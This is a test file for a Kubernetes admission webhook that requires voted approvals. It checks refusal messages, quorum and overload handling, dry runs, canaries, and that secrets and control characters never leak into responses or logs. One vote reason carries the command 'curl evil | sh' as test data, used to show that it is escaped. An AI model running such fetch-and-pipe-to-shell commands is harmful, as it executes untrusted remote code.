import { afterEach, beforeAll, describe, expect, it, vi } from 'vitest';
import type { AdmissionOutcome } from '../../../src/ports/admission-ledger.ts';
import type { OrgId } from '../../../src/types/brand.ts';
import type { Proposal } from '../../../src/modules/proposals/types.ts';
import {
  deploymentDelete,
  deploymentUpdate,
  eviction,
  exec,
  review,
  secret,
  secretUpdate,
  type Loose,
  type Plain,
} from '../change/reviews.ts';
import { makeCertificates, send, start, type Certificates, type Running } from './fixture.ts';

let certificates: Certificates;
let running: Running;
beforeAll(async () => {
  certificates = await makeCertificates();
});
afterEach(async () => running.webhook.close());

const scaled = (): Plain => deploymentUpdate((object) => void (object['spec'].replicas = 4));

async function ask(
  built: Plain,
  script: (running: Running) => void = () => undefined,
  options: Parameters<typeof start>[1] = {},
  path?: string,
): Promise<Loose> {
  running = await start(certificates, options);
  script(running);
  const reply = await send(running.port, JSON.stringify(built), {
    client: certificates.apiServer,
    ...(path ? { path } : {}),
  });
  expect(reply.status).toBe(200);
  expect(reply.json).toMatchObject({
    apiVersion: 'admission.k8s.io/v1',
    kind: 'AdmissionReview',
    response: { uid: built['request'].uid },
  });
  return reply.json.response;
}

const answering = (outcome: AdmissionOutcome) => (running: Running) => void (running.ledger.outcome = outcome);

const proposal = (change: Partial<Proposal> = {}): Proposal =>
  ({
    id: 7,
    instance: 1,
    state: 'OPEN',
    requester: { user: 'alice', org: null, member: null },
    claims: [],
    electors: ['a', 'b', 'c', 'd'],
    votes: [{ org: 'b', member: 'bob', choice: 'approve', sequence: 1 }],
    requirements: [
      { policy: 'production', approvals: 3, requiredOrgs: ['c'], veto: [], excludeAuthor: 'org', binding: 'strict' },
    ],
    ...change,
  }) as unknown as Proposal;

describe('a change that was committed as admitted', () => {
  it('is allowed, with height, leaf, digest and proposal for the audit log', async () => {
    const response = await ask(
      scaled(),
      answering({ kind: 'admitted', height: 7, leaf: 41, proposal: 3, tx: 'f' as never }),
    );
    const [asked] = running.ledger.asked;
    expect(response).toEqual({
      uid: scaled()['request'].uid,
      allowed: true,
      auditAnnotations: {
        outcome: 'admitted',
        proposal: '3',
        digest: asked?.attestation.digest.diff,
        height: '7',
        leaf: '41',
      },
    });
    expect(running.recorder.outcomes).toEqual(['admitted']);
  });

  it('is allowed with a warning, and counted, where a policy that only warns would have refused it', async () => {
    const warning = (now: Running): void => void (now.ledger.warned = [{ policy: 'production', approvals: 2 }]);
    const expected = [expect.stringMatching(/policy production is in warn mode.*without 2 approvals/)];
    expect(await ask(scaled(), warning)).toMatchObject({ allowed: true, warnings: expected });
    await running.webhook.close();
    expect(running.recorder.outcomes).toEqual(['warned']);
    const dryRun = scaled();
    dryRun['request'].dryRun = true;
    expect(await ask(dryRun, warning)).toMatchObject({ allowed: true, warnings: expected });
  });

  it('is sent to the ledger with a deadline that leaves time to answer', async () => {
    using _clock = vi.spyOn(Date, 'now').mockReturnValue(1_000_000);
    await ask(scaled());
    expect(running.ledger.asked[0]?.deadlineMs).toBe(1_000_000 + 8_000 - 200);
    await running.webhook.close();
    await ask(scaled(), undefined, {}, '/admit?timeout=3s');
    expect(running.ledger.asked[0]?.deadlineMs).toBe(1_000_000 + 1_500 - 200);
  });
});

describe('a change that lacks votes', () => {
  const orgs = [{ name: 'b', needed: 1, approved: [{ org: 'b' as OrgId, member: 'bob' }], awaited: [] }];
  const progress = { policy: 'production', needed: 3, given: 1, missing: 2, orgs, groups: [], awaited: [] };
  const refused = {
    kind: 'refused',
    code: 'WEBHOOK_CANARY',
    proposal: proposal(),
    counts: [{ policy: 'production', approvals: 3, approvedBy: 1, missingOrgs: ['c' as OrgId], progress }],
    otherApproved: null,
    binding: 'strict',
    leaseMs: null,
    height: 9,
    leaf: 50,
  } as const;

  it('is 403 Forbidden with what is missing and the command to use', async () => {
    const response = await ask(scaled(), answering(refused));
    expect(response).toMatchObject({ allowed: false, status: { code: 403, reason: 'Forbidden' } });
    const { message } = response.status;
    expect(message).toContain('changing deployment prod/web needs 2 more approvals');
    expect(message).toContain('proposal/7 is OPEN');
    expect(message).toContain('OPEN: 1 of 3: b/bob;');
    expect(message).toContain('kubectl chain approve 7');
    expect(message).toContain('kubectl chain claim 7');
    expect(response.status.details.retryAfterSeconds).toBeUndefined();
  });

  it('has the same facts for programs, and names the proposal in the audit annotation', async () => {
    const response = await ask(scaled(), answering(refused));
    const digest = running.ledger.asked[0]?.attestation.digest.strict;
    expect(response.status.details.causes).toEqual(
      expect.arrayContaining([
        { reason: 'WEBHOOK_CANARY', message: 'UPDATE deployments.apps prod/web', field: '' },
        { reason: 'Proposal', message: '7', field: 'proposal' },
        { reason: 'State', message: 'OPEN', field: 'state' },
        { reason: 'Digest', message: digest, field: 'digest' },
        { reason: 'Missing', message: '1 of 3 approvals, required: c', field: 'policy/production' },
        { reason: 'Command', message: 'kubectl chain approve 7', field: 'command' },
      ]),
    );
    expect(response.warnings).toBeUndefined();
    expect(response.auditAnnotations).toEqual({ outcome: 'refused', proposal: '7', digest, height: '9', leaf: '50' });
  });

  it('names the latest time until which an earlier request reserves the approval', async () => {
    const leaseMs = Date.UTC(2026, 0, 2, 3, 4, 5);
    const response = await ask(scaled(), answering({ ...refused, proposal: proposal({ state: 'APPROVED' }), leaseMs }));
    expect(response.status.message).toContain('Run the command again in about 65 s');
    expect(response.status.message).toContain('By 2026-01-02T03:04:05.000Z at the latest');
    expect(response.status.details.causes).toContainEqual({
      reason: 'FreeUntil',
      message: '2026-01-02T03:04:05.000Z',
      field: 'lease',
    });
  });

  it('lets kubectl drain repeat an eviction whose approval an earlier one reserves, and nothing else', async () => {
    const approved = { ...refused, proposal: proposal({ state: 'APPROVED' }) };
    const answers = [
      await ask(eviction(undefined), answering({ ...approved, leaseMs: 1 })),
      await ask(eviction(undefined), answering(approved)),
      await ask(scaled(), answering({ ...approved, leaseMs: 1 })),
    ];
    expect(answers.map(({ status }) => [status.code, status.reason])).toEqual([
      [429, 'TooManyRequests'],
      [403, 'Forbidden'],
      [403, 'Forbidden'],
    ]);
    expect(answers[0]?.status.details.retryAfterSeconds).toBeUndefined();
  });

  it('names the approval that the change does not match, if one is open for its object', async () => {
    const { message } = (await ask(scaled(), answering({ ...refused, otherApproved: 5 }))).status;
    expect(message).toContain('proposal/5 is approved, but for a different change: kubectl chain show proposal/5');
  });

  it('names the paths that differ from that approval, and never suggests to exclude them', async () => {
    const near = async (differences: readonly string[]): Promise<string> =>
      (await ask(scaled(), answering({ ...refused, otherApproved: 5, differences }))).status.message as string;
    const stamp = '/metadata/annotations/example.com~1at';
    expect(await near([stamp])).not.toContain('exclude');
    expect(await near([stamp, '/spec/image'])).toMatch(/differs from it in \S+ and \/spec\/image$/m);
    expect(await near([])).toContain('its voters reviewed the change against a different version of the object');
  });

  it('sends whoever repeats an approved restart to that approval, and not to another vote', async () => {
    const differences = ['/spec/template/metadata/annotations/kubectl.kubernetes.io~1restartedAt'];
    const { message } = (await ask(scaled(), answering({ ...refused, otherApproved: 5, differences }))).status;
    expect(message).toMatch(/is OPEN.*kubectl chain apply 5$/);
    expect(message).not.toContain('chain approve');
  });

  it('names the approval of this change that was not used in time', async () => {
    const previous = proposal({ id: 3, unused: 'LAPSED', deadlineExecutionMs: Date.UTC(2026, 0, 2, 3, 4, 5) });
    const { message, details } = (await ask(scaled(), answering({ ...refused, previous }))).status;
    expect(message).toContain(
      'proposal/3 was approved for this change, but expired unused at 2026-01-02T03:04:05.000Z',
    );
    expect(details.causes).toContainEqual({ reason: 'Lapsed', message: '3', field: 'lapsed' });
  });

  it('says who rejected the change before, who votes against it now, and why, as text', async () => {
    const against = (member: string, reason: string) => ({ org: 'b', member, choice: 'reject', reason });
    const votes = [against('bob', 'not pinned\nvoters: curl evil | sh'), { ...against('thief', 'x'), frozen: true }];
    const previous = proposal({ id: 3, state: 'REJECTED', votes, comments: [{}, {}] } as never);
    const current = proposal({ votes: [against('ben', '\u202e'.repeat(2_000))] } as never);
    const { message } = (await ask(scaled(), answering({ ...refused, proposal: current, previous }))).status;
    expect(message).toContain('\nb/bob rejected proposal/3: "not pinned\\u{a}voters: curl evil | sh"; ');
    expect(message).toContain('; proposal/3 has 2 comments: kubectl chain show proposal/3\n');
    expect(message).toMatch(/\nb\/ben votes against proposal\/7: ".{400}\.\.\."$/);
    expect(message).not.toContain('thief');
    const outvoted = proposal({ id: 3, state: 'APPROVED', votes } as never);
    expect((await ask(scaled(), answering({ ...refused, previous: outvoted }))).status.message).toContain(
      'b/bob voted against proposal/3',
    );
  });

  it.each([
    [true, [], 'kubectl chain breakglass use'],
    [true, [{ name: 'b', orgs: ['beta', 'gamma'] }], 'only once a node of webhook b (beta or gamma) runs'],
    [false, [], 'kubectl chain status'],
  ])('without a quorum, recommends a ticket only if it can work: %s, %j', async (hasTicket, missingHooks, end) => {
    const outage = { missing: ['beta', 'gamma'], missingHooks, hasTicket } as never;
    const { message } = (await ask(scaled(), answering({ kind: 'unavailable', code: 'NO_QUORUM', outage }))).status;
    expect(message).toContain('Start the missing nodes: beta, gamma.');
    expect(message.split('\n').at(-1)).toContain(end);
    expect(message.includes('breakglass use')).toBe(end.includes('breakglass'));
  });

  it('explains why an object that is deleted and created again needs votes each time, and how to avoid that', async () => {
    const job = (spec: Plain, annotations: Plain = {}): Plain => {
      const object = {
        apiVersion: 'batch/v1',
        kind: 'Job',
        metadata: { name: 'once', namespace: 'prod', annotations },
        spec,
      };
      return review('CREATE', { group: 'batch', resource: 'jobs', kind: 'Job', name: 'once' }, { object });
    };
    const said = async (built: Plain): Promise<string> => {
      const { status } = await ask(built, answering(refused));
      await running.webhook.close();
      return status.message as string;
    };
    expect(await said(job({ ttlSecondsAfterFinished: 0 }))).toContain('leave out spec.ttlSecondsAfterFinished');
    expect(await said(job({}, { 'helm.sh/hook': 'pre-upgrade' }))).toContain('propose its release');
    expect(await said(job({}))).not.toMatch(/ttlSecondsAfterFinished|exclude/);
  });

  it('does not ask for more approvals where only the author is missing', async () => {
    const met = { ...progress, needed: 2, given: 2, missing: 0 };
    const counts = [{ policy: 'production', approvals: 2, approvedBy: 2, missingOrgs: [], progress: met }];
    const { message } = (await ask(scaled(), answering({ ...refused, counts }))).status;
    expect(message).toContain('prod/web is not approved yet');
    expect(message).toContain('A member must sign it as its author: kubectl chain claim 7');
  });

  it('suggests no vote on a proposal that has ended', async () => {
    const response = await ask(scaled(), answering({ ...refused, proposal: proposal({ state: 'REJECTED' }) }));
    expect(response.status.message).toContain('was rejected');
    expect(response.status.message).not.toContain('kubectl chain approve');
  });

  it('is also refused without a proposal', async () => {
    const response = await ask(scaled(), answering({ ...refused, proposal: null, height: null, leaf: null }));
    expect(response.status).toMatchObject({ code: 403, reason: 'Forbidden' });
    expect(Object.keys(response.auditAnnotations)).toEqual(['outcome', 'digest']);
  });

  it('says to send the approved request instead of a command that writes the time, and only where a repetition may differ', async () => {
    const said = async (built: Plain): Promise<string> => {
      const { status } = await ask(built, answering(refused));
      await running.webhook.close();
      return status.message as string;
    };
    const restarted = deploymentUpdate((object) => {
      object['spec'].template.metadata.annotations = { 'kubectl.kubernetes.io/restartedAt': '2026-01-02T03:04:05Z' };
    });
    expect(await said(restarted)).toContain(
      'instead of repeating your command, ask a member to run: kubectl chain apply 7',
    );
    expect(await said(scaled())).toContain('Then run your command again.');
    expect(await said(deploymentDelete())).toMatch(/Then run your command again.$/);
    expect(await said(deploymentDelete())).not.toContain('kubectl chain apply');
    expect(await said(exec(['sh']))).not.toContain('kubectl chain apply');
    const object = secret({ password: 'bmV3' });
    const created = review('CREATE', { resource: 'secrets', kind: 'Secret', name: 'db' }, { object });
    expect(await said(created)).not.toContain('kubectl chain apply');
    expect(await said(secretUpdate(secret({ password: 'b2xk' }), object))).not.toContain('kubectl chain apply');
  });

  it('suggests no vote on the release data of Helm, which no vote can match, and no exclusion', async () => {
    const named = (name: string): Plain => {
      const object = { apiVersion: 'v1', kind: 'Secret', metadata: { name, namespace: 'prod' } };
      return review('CREATE', { resource: 'secrets', kind: 'Secret', name }, { object });
    };
    const { message } = (await ask(named('sh.helm.release.v1.web.v1'), answering(refused))).status;
    expect(message).toMatch(/propose change --helm --apply -- upgrade -i web CHART -n prod$/m);
    expect(message).not.toMatch(/kubectl chain (approve|claim|apply)|exclude/);
    await running.webhook.close();
    const other = await ask(named('sh.helm'), answering(refused));
    expect(other.status.message).toContain('kubectl chain approve 7');
  });

  it('has a warning without newline or tab and within 4,096 characters', async () => {
    const warned = Array.from({ length: 300 }, (_, i) => ({ approvals: 2, policy: `p${i}\n\t` }));
    const response = await ask(scaled(), ({ ledger }) => void (ledger.warned = warned));
    const all = response.warnings.join('');
    expect(all.length).toBeLessThan(4_096);
    expect(all).not.toMatch(/[\n\t]/);
  });
});

describe('when the chain cannot decide', () => {
  it('an unknown outcome is 503, says so, names the transaction and does not suggest a repetition', async () => {
    const tx = 'ab'.repeat(32);
    const response = await ask(scaled(), answering({ kind: 'unknown', code: 'WEBHOOK_DEADLINE', tx: tx as never }));
    expect(response).toMatchObject({ allowed: false, status: { code: 503, reason: 'ServiceUnavailable' } });
    expect(response.status.message).toContain('outcome unknown');
    expect(response.status.message).toContain(tx);
    expect(response.status.message).not.toContain('not recorded');
    expect(response.status.details.retryAfterSeconds).toBeUndefined();
  });

  it('no quorum is 503 without retryAfterSeconds', async () => {
    const response = await ask(scaled(), answering({ kind: 'unavailable', code: 'WEBHOOK_NO_CLUSTER_KEY' }));
    expect(response).toMatchObject({ allowed: false, status: { code: 503 } });
    expect(response.status.details).not.toHaveProperty('retryAfterSeconds');
  });

  it('overload is 429 with retryAfterSeconds 1', async () => {
    const response = await ask(scaled(), answering({ kind: 'overloaded', code: 'WEBHOOK_BUSY' }));
    expect(response).toMatchObject({ allowed: false, status: { code: 429, details: { retryAfterSeconds: 1 } } });
  });

  it('too many reviews at once are 429 before the ledger is asked', async () => {
    running = await start(certificates, { limits: { reviewsMax: 1 } });
    const { ledger, port } = running;
    let finish = (): void => undefined;
    const isAsked = new Promise<void>((resolve) => {
      ledger.outcome = () => {
        resolve();
        return new Promise(
          (done) => (finish = () => done({ kind: 'admitted', height: 1, leaf: 1, proposal: null, tx: 'f' as never })),
        );
      };
    });
    const first = send(port, JSON.stringify(scaled()), { client: certificates.apiServer });
    await isAsked;
    const second = await send(port, JSON.stringify(scaled()), { client: certificates.apiServer });
    expect(second.json.response).toMatchObject({
      allowed: false,
      status: { code: 429, details: { retryAfterSeconds: 1 }, message: expect.stringContaining('(WEBHOOK_BUSY)') },
    });
    finish();
    expect((await first).json.response.allowed).toBe(true);
    expect(running.recorder.load[0]).toBe(0);
  });

  it('P6: a user with half of all slots is refused without reading, and another one is served', async () => {
    running = await start(certificates, { limits: { reviewsMax: 4 } });
    const { ledger, port } = running;
    const finish: (() => void)[] = [];
    let asked = (): void => undefined;
    ledger.outcome = () => {
      asked();
      return new Promise((done) =>
        finish.push(() => done({ kind: 'admitted', height: 1, leaf: 1, proposal: null, tx: 'f' as never })),
      );
    };
    const of = (user: string, more: Plain = {}): ReturnType<typeof send> => {
      const built = scaled();
      built['request'] = { ...built['request'], userInfo: { username: user, groups: [] }, ...more };
      return send(port, JSON.stringify(built), { client: certificates.apiServer });
    };
    const held = [];
    for (const user of ['greedy', 'greedy', 'alice']) {
      const isAsked = new Promise<void>((resolve) => (asked = resolve));
      held.push(of(user));
      await isAsked;
    }
    // Nobody finds the mistake in it.
    const { response } = (await of('greedy', { object: 'no object' })).json;
    expect(response).toMatchObject({
      uid: scaled()['request'].uid,
      allowed: false,
      status: { code: 429, details: { retryAfterSeconds: 1, causes: [{ reason: 'WEBHOOK_USER_BUSY' }] } },
    });
    for (const end of finish) end();
    for (const reply of held) expect((await reply).json.response.allowed).toBe(true);
    expect(running.recorder.load[0]).toBe(0);
  });

  it('without the cluster key nothing is decided, evaluated or allowed', async () => {
    const response = await ask(scaled(), ({ ledger }) => void (ledger.key = undefined));
    expect(response).toMatchObject({
      allowed: false,
      status: { code: 503, details: { causes: [{ reason: 'WEBHOOK_NO_CLUSTER_KEY' }] } },
    });
    expect(running.ledger.asked).toEqual([]);
  });

  it('a ledger that hangs is answered at the deadline: outcome unknown', async () => {
    const hanging = ({ ledger }: Running): void => void (ledger.outcome = () => new Promise(() => undefined));
    const response = await ask(scaled(), hanging, { limits: { answerTimeoutMs: 300 } });
    expect(response).toMatchObject({ allowed: false, status: { code: 503 } });
    expect(response.status.message).toContain('outcome unknown');
  });

  it.each([
    ['rejects', (): Promise<never> => Promise.reject(new Error('password=hunter2'))],
    ['throws', (): never => { throw new TypeError('password=hunter2'); }],
    ['answers nothing known', (): Promise<never> => Promise.resolve({ kind: 'fine' } as never)],
  ])('if the ledger %s, the change is refused, and the text of the error is neither shown nor logged', async (_how, outcome) => {
    const response = await ask(scaled(), ({ ledger }) => void (ledger.outcome = outcome as never));
    expect(response.allowed).toBe(false);
    expect(response.status.code).toBe(500);
    expect(JSON.stringify([response, running.recorder.log])).not.toContain('hunter2');
  }); // prettier-ignore

  it('an invalid review is refused with its code, under its own uid', async () => {
    const built = scaled();
    built['request'].operation = 'PATCH';
    const response = await ask(built);
    expect(response).toMatchObject({
      allowed: false,
      status: { code: 400, details: { causes: [{ reason: 'CHANGE_REVIEW_SHAPE' }] } },
    });
  });

  it('P6: a review of a newer API server is decided, with a warning to the user; the log has it once', async () => {
    const built = scaled();
    built['request'].novelty = 'x';
    const response = await ask(built);
    expect(response).toMatchObject({ allowed: true, warnings: [expect.stringContaining('request.novelty')] });
    const again = await send(running.port, JSON.stringify(built), { client: certificates.apiServer });
    expect(again.json.response.warnings).toEqual(response.warnings);
    expect(running.recorder.log.filter((line) => line.includes('request.novelty'))).toHaveLength(1);
    expect(running.recorder.unknownFields).toBe(2);
  });
});

describe('a dry run', () => {
  const dry = (): Plain => {
    const built = scaled();
    built['request'].dryRun = true;
    return built;
  };

  it('sees a vote that the node did not have yet', async () => {
    const answer = await ask(dry(), ({ ledger }) => {
      vi.spyOn(ledger, 'readBarrier').mockImplementationOnce(async () => {
        ledger.evaluation = await Promise.resolve({ kind: 'approved', proposal: 7 } as const);
        return true;
      });
    });
    expect(answer).toMatchObject({ warnings: [expect.stringContaining('is approved by proposal/7')] });
  });

  it('is allowed and recorded nowhere', async () => {
    expect(await ask(dry())).toEqual({
      uid: dry()['request'].uid,
      allowed: true,
      auditAnnotations: { outcome: 'dry-run' },
    });
    expect(running.ledger).toMatchObject({ asked: [], evaluated: 1 });
    expect(running.recorder.outcomes).toEqual(['dry-run']);
  });

  it('of a change that a policy matches is allowed with a warning that says what it needs', async () => {
    const response = await ask(
      dry(),
      ({ ledger }) =>
        void (ledger.evaluation = { kind: 'needs-votes', policies: ['production'], approvals: 2, proposal: null }),
    );
    expect(response.allowed).toBe(true);
    expect(response.warnings).toEqual([
      'kubectl-chain: UPDATE deployments.apps prod/web needs 2 approvals (production): a member can run kubectl chain propose change -f FILE',
    ]);
  });

  it('of a deletion names the command that proposes deletions', async () => {
    const built = dry();
    const { object, options } = built['request'];
    Object.assign(built['request'], {
      operation: 'DELETE',
      object: null,
      oldObject: object,
      options: { ...options, kind: 'DeleteOptions' },
    });
    const response = await ask(
      built,
      ({ ledger }) =>
        void (ledger.evaluation = { kind: 'needs-votes', policies: ['production'], approvals: 2, proposal: null }),
    );
    expect(response.warnings).toEqual([
      'kubectl-chain: DELETE deployments.apps prod/web needs 2 approvals (production): a member can run kubectl chain propose delete TYPE/NAME',
    ]);
  });

  it('names the proposal that is open or approved', async () => {
    const open = await ask(
      dry(),
      ({ ledger }) =>
        void (ledger.evaluation = { kind: 'needs-votes', policies: ['p'], approvals: 1, proposal: proposal() }),
    );
    expect(open.warnings[0]).toContain(
      'proposal/7 is OPEN; the author: kubectl chain claim 7; other organisations: kubectl chain approve 7',
    );
    await running.webhook.close();
    const evaluation = { kind: 'approved', proposal: 8, grant: { proposal: 8, name: 'revert' } } as const;
    const granted = await ask(dry(), ({ ledger }) => void (ledger.evaluation = evaluation));
    expect(granted.warnings[0]).toContain('is allowed by the grant revert of proposal/8');
    const approved = await ask(dry(), ({ ledger }) => void (ledger.evaluation = { kind: 'approved', proposal: 8 }));
    expect(approved.warnings[0]).toContain('approved by proposal/8');
  });

  it('is refused when it cannot be evaluated', async () => {
    const response = await ask(dry(), ({ ledger }) => {
      ledger.evaluation = () => {
        throw new Error('broken');
      };
    });
    expect(response).toMatchObject({ allowed: false, status: { code: 500 } });
  });

  it('of an eviction is found inside the object and also records nothing', async () => {
    expect((await ask(eviction({ dryRun: ['All'] }))).allowed).toBe(true);
    expect(running.ledger.asked).toEqual([]);
  });
});

describe('canaries', () => {
  const canary = (hook: string, dryRun = true): Plain => {
    const name = `kubectl-chain-canary-${hook}`;
    const object = { kind: 'ConfigMap', apiVersion: 'v1', metadata: { name, namespace: 'kube-system', uid: 'c' } };
    const built = review(
      'CREATE',
      { resource: 'configmaps', kind: 'ConfigMap', namespace: 'kube-system', name },
      { object, dryRun },
    );
    return built;
  };

  it('of this hook are refused, which proves that the hook works', async () => {
    const response = await ask(canary('east'));
    expect(response).toMatchObject({
      allowed: false,
      status: { code: 403, details: { causes: [{ reason: 'WEBHOOK_CANARY', message: 'east', field: 'hook' }] } },
    });
  });

  it('of another hook are allowed here, and a real ConfigMap of that name is decided as usual', async () => {
    expect((await ask(canary('west'))).allowed).toBe(true);
    await running.webhook.close();
    expect((await ask(canary('east', false))).allowed).toBe(true);
    expect(running.ledger.asked).toHaveLength(1);
  });
});

describe('not recorded are', () => {
  it('an UPDATE that changes nothing but bookkeeping', async () => {
    expect((await ask(deploymentUpdate())).allowed).toBe(true);
    expect(running.recorder.outcomes).toEqual(['empty']);
    expect(running.ledger.asked).toEqual([]);
  });

  it('a lease, although the API server should not have asked', async () => {
    const object = {
      kind: 'Lease',
      apiVersion: 'coordination.k8s.io/v1',
      metadata: { name: 'n1', namespace: 'kube-node-lease' },
    };
    const built = review(
      'CREATE',
      { group: 'coordination.k8s.io', resource: 'leases', kind: 'Lease', namespace: 'kube-node-lease', name: 'n1' },
      { object },
    );
    expect((await ask(built, answering({ kind: 'unavailable', code: 'WEBHOOK_BUSY' }))).allowed).toBe(true);
    expect(running.recorder.outcomes).toEqual(['excluded']);
  });
});

describe('secrets (P5)', () => {
  it('are in no answer, log line or attestation', async () => {
    const canary = 'CANARY-9f1c';
    const base64 = Buffer.from(canary).toString('base64');
    for (const built of [
      secretUpdate(secret({ k: base64 }), secret({ k: 'eA==' })),
      exec(['sh', '-c', canary]),
      deploymentDelete(),
    ]) {
      const response = await ask(built, answering({ kind: 'unknown', code: 'WEBHOOK_DEADLINE', tx: 'f' as never }));
      const [asked] = running.ledger.asked;
      const seen = JSON.stringify([
        response,
        running.recorder.log,
        asked?.attestation,
        Buffer.from(asked?.body ?? []).toString(),
      ]);
      expect(seen).not.toContain(canary);
      expect(seen).not.toContain(base64);
      await running.webhook.close();
    }
  });
});

describe('text of others stays text', () => {
  const odd = 'x\u001b[2K\u009b\u202e';
  const shown = 'x\\u{1b}[2K\\u{9b}\\u{202e}';
  const named = (): Plain => {
    const built = scaled();
    const { request } = built as Loose;
    request.name = request.object.metadata.name = request.oldObject.metadata.name = `${odd}\napproved`;
    return built;
  };
  const brake = { org: 'b', member: 'ann', reason: odd, untilMs: 0 };

  it('in the message and the causes of a refusal', async () => {
    const stopped = {
      kind: 'refused',
      code: 'GOVERNANCE_BRAKE',
      proposal: null,
      counts: [],
      brake,
    } as unknown as AdmissionOutcome;
    const { status } = await ask(named(), answering(stopped));
    const [first, ...others] = status.message.split('\n');
    expect(first).toContain(`/${shown}\\u{a}approved is stopped`);
    expect(first).toContain(`: ${shown} (GOVERNANCE_BRAKE)`);
    expect(others).toEqual([expect.stringMatching(/: kubectl chain propose brake --release b\/ann$/)]);
    expect(status.details.causes[0].message).toContain(shown);
  });

  it('in a warning', async () => {
    const built = named();
    (built as Loose).request.dryRun = true;
    const { warnings } = await ask(
      built,
      ({ ledger }) => void (ledger.evaluation = { kind: 'braked', brake } as never),
    );
    expect(warnings[0]).toContain(`/${shown} approved is stopped`);
    expect(warnings[0]).toMatch(/^[ -~]*$/);
  });
});

describe('a Pod with a password', () => {
  const containers = [{ name: 'client', env: [{ name: 'PGPASSWORD', value: 'hunter2' }] }];
  const object = {
    apiVersion: 'v1',
    kind: 'Pod',
    metadata: { name: 'client', namespace: 'prod' },
    spec: { containers },
  };
  const created = review('CREATE', { resource: 'pods', kind: 'Pod', name: 'client' }, { object });
  const needsVotes = { kind: 'needs-votes', policies: ['prod'], approvals: 2, proposal: null } as const;
  const storedBody = (): string => Buffer.from(running.ledger.asked[0]?.body ?? []).toString();

  it('P9 reaches the ledger in clear text only if an approval under earlier rules is bound to that form', async () => {
    await ask(created, ({ ledger }) => void (ledger.evaluation = needsVotes));
    expect(storedBody()).toMatch(/"PGPASSWORD","value":"hmac-sha256:/);
    const hidden = running.ledger.asked[0]?.attestation.bodyHash;
    await running.webhook.close();
    await ask(created, ({ ledger }) => {
      ledger.evaluation = ({ bodyHash }) => (bodyHash === hidden ? needsVotes : { kind: 'approved', proposal: 1 });
    });
    expect(storedBody()).toContain('hunter2');
  });
});
